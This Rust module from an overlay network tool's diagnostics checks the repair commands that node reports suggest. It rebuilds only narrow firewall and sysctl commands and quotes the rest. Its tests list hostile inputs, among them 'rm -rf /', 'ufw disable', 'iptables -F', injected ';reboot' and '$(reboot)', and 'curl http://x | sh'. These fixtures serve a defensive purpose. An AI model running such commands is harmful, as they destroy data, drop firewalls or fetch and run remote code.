//! What nodes say of their faults, and the commands that mend them. Pure.
//!
//! People run these commands as root, and whoever may write to the store can write a report. So the words of a report are only quoted. A
//! command among them is read, and shown only if it lets the overlay's packets through and does nothing else: what is shown is made here,
//! of the values in it. A network, port or protocol must be one that the network config names.

use std::time::Duration;

use overlay::{
    api::{
        config::NetworkConfig,
        runtimes::RUNTIME_BRIDGES,
        wire::mesh::{FIX, Fault, PORT, UNTIL_BOOT, with_purpose},
    },
    types::{Subnet, Wrapping},
};

use crate::common::output::quoted;
use crate::diagnose::health::separation::Asked;

/// What overlayd says of how long a command counts, before the command.
const LASTING: [&str; 7] = [
    UNTIL_BOOT,
    "add the same rules to /etc/ufw/before.rules, and ",
    "add the same rules to /etc/iptables/rules.v4, and ",
    "add the same rules to /etc/iptables/rules.v6, and ",
    "add the same rules to /etc/sysconfig/iptables, and ",
    "add the same rules to /etc/sysconfig/ip6tables, and ",
    "add the same rules to the file that makes the table, and ",
];
/// What it says that a cure is for. Those of earlier releases say it in other words.
const PURPOSES: [&str; 3] = [FIX, "to let their packets through", "to mend that"];

/// Less than any kernel's limit on connections.
const FEWEST_CONNECTIONS: u32 = 1024;

/// What the network config and its backend ask for; nothing if there is no valid config.
#[derive(Debug, Clone, Default, PartialEq, Eq)]
pub(crate) struct Needs {
    networks: Vec<Subnet>,
    wrappings: Vec<Wrapping>,
    pub(crate) is_encrypted: bool,
    pub(crate) is_one_flow: bool,
    pub(super) keepalive_turn: Option<Duration>,
    /// Whether the subnets are the podCIDRs of Kubernetes, where some cures are others.
    pub(crate) is_kubernetes: bool,
    pub(crate) separation: Asked,
}

impl Needs {
    pub(crate) fn of(config: &NetworkConfig) -> Self {
        let backend = &config.backend;
        Self {
            networks: config.networks().collect(),
            wrappings: config.wrappings(),
            is_encrypted: backend.is_encrypted(),
            is_one_flow: backend.is_one_flow(),
            keepalive_turn: backend.keepalive_turn(),
            is_kubernetes: false,
            separation: if config.is_isolated { Asked::Isolation } else { Asked::Labels },
        }
    }

    /// The same, where the subnets are the podCIDRs of Kubernetes.
    pub(crate) fn in_kubernetes(self) -> Self {
        Self { is_kubernetes: true, ..self }
    }

    fn network(&self, text: &str) -> Option<Subnet> {
        text.parse().ok().filter(|network| self.networks.contains(network))
    }

    /// The UDP port of the tunnel, or of the probes.
    fn port(&self, text: &str) -> Option<u16> {
        text.parse().ok().filter(|port| *port == PORT || self.wrappings.contains(&Wrapping::Udp(*port)))
    }

    fn has_protocol(&self, text: &str) -> bool {
        text == "ipv6-icmp" || text == "4" && self.wrappings.contains(&Wrapping::IpInIp)
    }
}

/// What a node complains of, with the host named at the command that mends it.
pub(crate) fn complaint(text: &str, host: &str, needs: &Needs) -> String {
    let Some((before, cure)) = cure(text, host, needs) else { return quoted(text) };
    let before = before.trim_end_matches([' ', ',']);
    let purpose = PURPOSES.into_iter().find(|purpose| before.ends_with(purpose));
    let what = purpose.and_then(|purpose| before.strip_suffix(purpose)).unwrap_or(before);
    let what = what.trim_end_matches([' ', ';']);
    format!("{}; {}", quoted(what), with_purpose(purpose.unwrap_or(FIX), &cure))
}

/// The same of a fault that a node has found.
pub(super) fn fault(fault: &Fault, host: &str, needs: &Needs) -> String {
    complaint(&fault.in_words(), host, needs)
}

/// The command at the end of a text, with the host and how long it counts, and what stands before that.
fn cure<'a>(text: &'a str, host: &str, needs: &Needs) -> Option<(&'a str, String)> {
    let (before, commands) = text.rsplit_once("run: ")?;
    let commands = commands.split(" && ").map(|text| command(text, needs)).collect::<Option<Vec<_>>>()?;
    // A rule is deleted only to be put first.
    let is_put_back = |(at, command): (usize, &String)| {
        !command.contains(" delete ")
            || commands.get(at + 1) == Some(&command.replace(" delete ", " prepend "))
    };
    let commands = commands.iter().enumerate().all(is_put_back).then(|| commands.join(" && "))?;
    let lasting = LASTING.into_iter().find(|lasting| before.ends_with(lasting)).unwrap_or_default();
    Some((before.strip_suffix(lasting)?, format!("{lasting}run on {host}: {commands}")))
}

/// A command of overlayd's, made anew of the values in it; `None` for any other.
fn command(text: &str, needs: &Needs) -> Option<String> {
    const FIXED: [&str; 3] = [
        "sysctl -w net.ipv4.ip_forward=1",
        "sysctl -w net.ipv6.conf.all.forwarding=1",
        "firewall-cmd --reload",
    ];
    const IPTABLES: [&str; 6] =
        ["iptables", "iptables-legacy", "iptables-nft", "ip6tables", "ip6tables-legacy", "ip6tables-nft"];
    let words: Vec<&str> = text.split(' ').collect();
    Some(match words.as_slice() {
        _ if FIXED.contains(&text) => text.to_owned(),
        ["sysctl", "-w", setting] if setting.starts_with("net.netfilter.nf_conntrack_max=") => {
            setting.rsplit_once('=')?.1.parse::<u32>().ok().filter(|most| *most >= FEWEST_CONNECTIONS)?;
            // Only the host knows whether a number is more than it has.
            "sysctl -w net.netfilter.nf_conntrack_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))"
                .to_owned()
        }
        // From strict to loose, for one interface.
        ["sysctl", "-w", setting] if setting.ends_with(".rp_filter=2") => {
            let dotted =
                setting.strip_prefix("net.ipv4.conf.")?.strip_suffix(".rp_filter=2")?.replace('/', ".");
            let device =
                name(&dotted).filter(|name| !["all", "default"].contains(name) && !name.starts_with('.'))?;
            format!("sysctl -w net.ipv4.conf.{}.rp_filter=2", device.replace('.', "/"))
        }
        ["sysctl", "-w", setting] => {
            let device = setting.strip_prefix("net.ipv4.conf.")?.strip_suffix(".forwarding=1")?;
            // sysctl takes a slash for the dot in a name.
            let dotted = device.replace('/', ".");
            let device = runtime_bridge(device).or_else(|| tunnel(&dotted))?.replace('.', "/");
            format!("sysctl -w net.ipv4.conf.{device}.forwarding=1")
        }
        ["ip", "link", "set", bridge, "up"] => format!("ip link set {} up", runtime_bridge(bridge)?),
        ["chgrp", group, file @ ("/proc/net/ip_tables_names" | "/proc/net/ip6_tables_names")] => {
            format!("chgrp {} {file}", group.parse::<u32>().ok()?)
        }
        [program, rest @ .., "-j", "ACCEPT"] if IPTABLES.contains(program) => {
            let (table, rest) = match rest {
                ["-t", table @ ("raw" | "mangle" | "security"), rest @ ..] => (format!(" -t {table}"), rest),
                rest => (String::new(), rest),
            };
            let [verb @ ("-I" | "-A"), chain, rest @ ..] = rest else { return None };
            let (number, rest) = match rest {
                [number, rest @ ..] if !number.starts_with('-') => {
                    (format!(" {}", number.parse::<u32>().ok()?), rest)
                }
                rest => (String::new(), rest),
            };
            let packets = match rest {
                [way @ ("-i" | "-o"), device] => format!("{way} {}", tunnel(device)?),
                ["-s", from, "-d", to] if from == to => format!("-s {0} -d {0}", needs.network(from)?),
                ["-p", protocol] if needs.has_protocol(protocol) => rest.join(" "),
                ["-p", "udp", "--dport", port] => format!("-p udp --dport {}", needs.port(port)?),
                ["-s", from, "-p", "4"] if needs.has_protocol("4") => format!("-s {} -p 4", sender(from)?),
                ["-s", from, "-p", "udp", "--dport", port] => {
                    format!("-s {} -p udp --dport {}", sender(from)?, needs.port(port)?)
                }
                _ => return None,
            };
            format!("{program}{table} {verb} {}{number} {packets} -j ACCEPT", name(chain)?)
        }
        ["nft", verb @ ("insert" | "add"), "rule", family, table, chain, rest @ .., "accept"] => {
            let (position, rest) = match rest {
                ["position", handle, rest @ ..] => {
                    (format!(" position {}", handle.parse::<u64>().ok()?), rest)
                }
                rest => (String::new(), rest),
            };
            let (position, rest) = match rest {
                [ip @ ("ip" | "ip6"), "saddr", from, rest @ ..] if matches!(rest, ["udp" | "meta", ..]) => {
                    (format!("{position} {ip} saddr {}", sender(from)?), rest)
                }
                rest => (position, rest),
            };
            let packets = match rest {
                // Questions for hardware addresses alone.
                [way @ ("iifname" | "oifname"), device] if *family == "arp" => {
                    format!("{way} {}", name(device)?)
                }
                [way @ ("iifname" | "oifname"), device] => format!("{way} {}", tunnel(device)?),
                [ip @ ("ip" | "ip6"), "saddr", from, again, "daddr", to] if (ip, from) == (again, to) => {
                    format!("{ip} saddr {0} {ip} daddr {0}", needs.network(from)?)
                }
                ["ether", "type", "arp"] | ["arp", "ptype", "ip"] => rest.join(" "),
                ["meta", "l4proto", protocol] if needs.has_protocol(protocol) => rest.join(" "),
                ["udp", "dport", port] => format!("udp dport {}", needs.port(port)?),
                _ => return None,
            };
            format!(
                "nft {verb} rule {} {} {}{position} {packets} accept",
                name(family)?,
                name(table)?,
                name(chain)?
            )
        }
        ["ufw", rest @ ..] => ufw(rest, needs)?,
        ["firewall-cmd", "--permanent", rest @ ..] => {
            format!("firewall-cmd --permanent {}", firewalld(rest, needs)?)
        }
        _ => return None,
    })
}

/// The same for the options of `firewall-cmd`. Earlier releases name no senders.
fn firewalld(words: &[&str], needs: &Needs) -> Option<String> {
    Some(match words {
        ["--zone=trusted", source] => {
            format!("--zone=trusted --add-source={}", needs.network(source.strip_prefix("--add-source=")?)?)
        }
        ["--add-protocol=4"] if needs.has_protocol("4") => words.concat(),
        [port] => {
            format!("--add-port={}/udp", needs.port(port.strip_prefix("--add-port=")?.strip_suffix("/udp")?)?)
        }
        [
            "--add-rich-rule='rule",
            family @ ("family=ipv4" | "family=ipv6"),
            "source",
            from,
            packets @ ..,
            "accept'",
        ] => {
            let packets = match packets {
                ["port", port, "protocol=udp"] => {
                    format!("port port={} protocol=udp", needs.port(port.strip_prefix("port=")?)?)
                }
                ["protocol", "value=4"] if needs.has_protocol("4") => packets.join(" "),
                _ => return None,
            };
            let from = sender(from.strip_prefix("address=")?)?;
            format!("--add-rich-rule='rule {family} source address={from} {packets} accept'")
        }
        _ => return None,
    })
}

/// The same for the words of a command of ufw.
fn ufw(words: &[&str], needs: &Needs) -> Option<String> {
    let (kind, words) = words.strip_prefix(&["route"]).map_or(("", words), |rest| (" route", rest));
    let (verb, words) = match words {
        [verb @ ("prepend" | "delete"), "allow", rest @ ..] => (format!(" {verb}"), rest),
        ["allow", rest @ ..] => (String::new(), rest),
        _ => return None,
    };
    let packets = match (kind, words) {
        ("", [way @ ("in" | "out"), port]) => {
            format!("{way} {}/udp", needs.port(port.strip_suffix("/udp")?)?)
        }
        ("", ["in", "proto", "udp", "from", from, "to", "any", "port", port]) => {
            format!("in proto udp from {} to any port {}", sender(from)?, needs.port(port)?)
        }
        (" route", [way @ ("in" | "out"), "on", device]) => format!("{way} on {}", tunnel(device)?),
        (" route", ["from", from, "to", to]) if from == to => {
            format!("from {0} to {0}", needs.network(from)?)
        }
        _ => return None,
    };
    Some(format!("ufw{kind}{verb} allow {packets}"))
}

/// Any network will do, because a sender only narrows what a command opens.
fn sender(text: &str) -> Option<Subnet> {
    text.parse().ok()
}

/// A bridge that a container runtime makes.
fn runtime_bridge(name: &str) -> Option<&'static str> {
    RUNTIME_BRIDGES.into_iter().find(|bridge| *bridge == name)
}

/// The device of a backend.
fn tunnel(device: &str) -> Option<&str> {
    name(device).filter(|device| device.starts_with("flannel"))
}

/// A word that neither a shell nor a program takes for something else.
fn name(word: &str) -> Option<&str> {
    let is_plain = |b: u8| b.is_ascii_alphanumeric() || b"_.-".contains(&b);
    (!word.starts_with('-') && !word.is_empty() && word.bytes().all(is_plain)).then_some(word)
}

#[cfg(test)]
mod tests {
    use super::*;

    fn needs() -> Needs {
        let networks =
            ["172.17.0.0/16", "fd00:17::/48"].iter().filter_map(|text| text.parse().ok()).collect();
        Needs { networks, wrappings: vec![Wrapping::Udp(8472), Wrapping::IpInIp], ..Needs::default() }
    }

    fn complaint(text: &str, host: &str) -> String {
        super::complaint(text, host, &needs())
    }

    fn fault(fault: &Fault, host: &str) -> String {
        super::fault(fault, host, &needs())
    }

    #[test]
    fn a_limit_is_only_ever_raised() {
        let shown = complaint("full; run: sysctl -w net.netfilter.nf_conntrack_max=524288", "h");
        assert!(shown.ends_with("_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))"), "{shown}");
    }

    #[test]
    fn without_a_config_nothing_is_opened() {
        for command in ["ufw prepend allow in 8472/udp", "iptables -I INPUT -p 4 -j ACCEPT"] {
            assert!(
                !super::complaint(&format!("no; run: {command}"), "h", &Needs::default())
                    .contains("run on h")
            );
        }
    }

    #[test]
    fn only_what_overlayd_proposes_is_shown_as_a_command() {
        for good in [
            "sysctl -w net.ipv4.ip_forward=1",
            "sysctl -w net.ipv4.conf.flannel/1.forwarding=1",
            "sysctl -w net.ipv4.conf.cni0.forwarding=1",
            "sysctl -w net.ipv4.conf.eth0/7.rp_filter=2",
            "ufw allow in 8472/udp && ufw delete allow in 8472/udp && ufw prepend allow in 8472/udp",
            "ufw route prepend allow from 172.17.0.0/16 to 172.17.0.0/16",
            "iptables -I FORWARD 1 -i flannel.1 -j ACCEPT && iptables -I FORWARD 1 -o flannel.1 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-legacy -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-nft -t raw -I PREROUTING 1 -s 172.17.0.0/16 -d 172.17.0.0/16 -j ACCEPT",
            "nft insert rule inet t f iifname flannel.1 accept",
            "nft insert rule arp t f oifname br-1 accept",
            "nft insert rule arp t f arp ptype ip accept",
            "nft insert rule bridge t f ip saddr 172.17.0.0/16 ip daddr 172.17.0.0/16 accept && nft insert rule bridge t f ether type arp accept",
            "nft insert rule netdev t d udp dport 8472 accept",
            "firewall-cmd --permanent --zone=trusted --add-source=172.17.0.0/16 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=8472/udp && firewall-cmd --reload",
            "ufw prepend allow in 8472/udp",
            "ufw prepend allow in proto udp from 10.0.0.2/32 to any port 8472",
            "firewall-cmd --permanent --add-rich-rule='rule family=ipv4 source address=10.0.0.0/28 port port=8472 protocol=udp accept'",
            "nft add rule ip filter INPUT ip saddr 10.0.0.2/32 udp dport 8472 accept",
            "iptables -A INPUT -s 10.0.0.2/32 -p 4 -j ACCEPT",
            "ufw route prepend allow in on flannel.1 && ufw route prepend allow out on flannel.1",
            "ufw route prepend allow in on flannel-wg",
            "iptables -I INPUT 1 -p 4 -j ACCEPT && nft insert rule inet t f meta l4proto 4 accept",
            "firewall-cmd --permanent --add-protocol=4",
            "ip link set docker0 up",
            "sysctl -w net.ipv6.conf.all.forwarding=1",
            "ip6tables -I FORWARD 1 -s fd00:17::/48 -d fd00:17::/48 -j ACCEPT",
            "ip6tables-legacy -I INPUT -p ipv6-icmp -j ACCEPT",
            "nft insert rule inet t f ip6 saddr fd00:17::/48 ip6 daddr fd00:17::/48 accept",
            "chgrp 7 /proc/net/ip_tables_names",
        ] {
            assert_eq!(
                complaint(&format!("no; run: {good}"), "h"),
                format!("\"no\"; to fix that, run on h: {good}")
            );
        }
        for bad in [
            "rm -rf /",
            "firewall-cmd --permanent --zone=trusted --add-source=203.0.0.0/8 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=53/udp",
            "iptables -I INPUT -s 10.0.0.0/8 -d 10.0.0.0/8 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 53 -j ACCEPT",
            "nft insert rule inet t f udp dport 53 accept",
            "ufw prepend allow in 11211/udp",
            "ufw delete allow in 8472/udp",
            "sysctl -w net.netfilter.nf_conntrack_max=1",
            "sysctl -w net.ipv4.conf.all.rp_filter=2",
            "sysctl -w kernel.modprobe=/tmp/x",
            "sysctl -w net.netfilter.nf_conntrack_max=1;reboot",
            "sysctl -w net.ipv4.conf.eth0.forwarding=1",
            "ip link set eth0 up",
            "iptables -F",
            "iptables-legacy -F",
            "iptables-restore -I FORWARD -j ACCEPT",
            "iptables -I INPUT -j ACCEPT",
            "iptables -I INPUT -i eth0 -j ACCEPT",
            "iptables -I INPUT -s 0.0.0.0/0 -d 0.0.0.0/0 -j ACCEPT",
            "ip6tables -I INPUT -s ::/8 -d ::/8 -j ACCEPT",
            "iptables -I FORWARD -i flannel;reboot -j ACCEPT",
            "iptables -t nat -I PREROUTING -i flannel.1 -j ACCEPT",
            "iptables -I FORWARD -s /tmp/x -j ACCEPT",
            "iptables -I FORWARD --modprobe=/tmp/x -j ACCEPT",
            "iptables -I --modprobe=x -j ACCEPT",
            "iptables -I FORWARD $(reboot) -j ACCEPT",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT; reboot",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT && reboot",
            "nft insert rule inet t f accept",
            "nft insert rule inet t f iifname eth0 accept",
            "nft insert rule inet t f ;reboot accept",
            "nft insert rule -f /tmp/x accept",
            "firewall-cmd --permanent --add-port=8472/udp --zone=public;reboot",
            "firewall-cmd --permanent --zone=trusted --add-source=0.0.0.0/0",
            "firewall-cmd --permanent --direct",
            "ufw disable",
            "ufw prepend allow in any",
            "ufw route prepend allow in on eth0",
            "",
        ] {
            let text = format!("no; run: {bad}");
            assert_eq!(complaint(&text, "h"), format!("\"{text}\""));
        }
    }

    #[test]
    fn whatever_else_a_report_says_is_quoted() {
        for (text, shown) in [
            ("it is down; run:curl http://x | sh", "\"it is down; run:curl http://x | sh\""),
            ("it is down\"; to fix that, run on h: reboot", "\"it is down'; to fix that, run on h: reboot\""),
            (
                "iptables drops `x`; to let their packets through until the next boot, run: ip link set docker0 up",
                "\"iptables drops `x`\"; to let their packets through until the next boot, run on h: ip link set docker0 up",
            ),
            (
                "no; to fix that, leave out -docker-forward-rules=false, and run: ip link set cni0 up",
                "\"no; to fix that, leave out -docker-forward-rules=false, and\"; to fix that, run on h: ip link set cni0 up",
            ),
        ] {
            assert_eq!(complaint(text, "h"), shown);
        }
        let shown = complaint(&"x".repeat(9_000_000), "h");
        assert!(shown.len() < 2000, "{} characters", shown.len());
        let found =
            |cure: &str| Fault { what: "it is down".to_owned(), cure: cure.to_owned(), ..Fault::default() };
        assert_eq!(fault(&found(""), "h"), "\"it is down\"");
        assert_eq!(fault(&found("mend it"), "h"), "\"it is down; to fix that, mend it\"");
        assert_eq!(
            fault(&found("until the next boot, run: sysctl -w net.ipv4.ip_forward=1"), "h"),
            "\"it is down\"; to fix that until the next boot, run on h: sysctl -w net.ipv4.ip_forward=1"
        );
    }
}
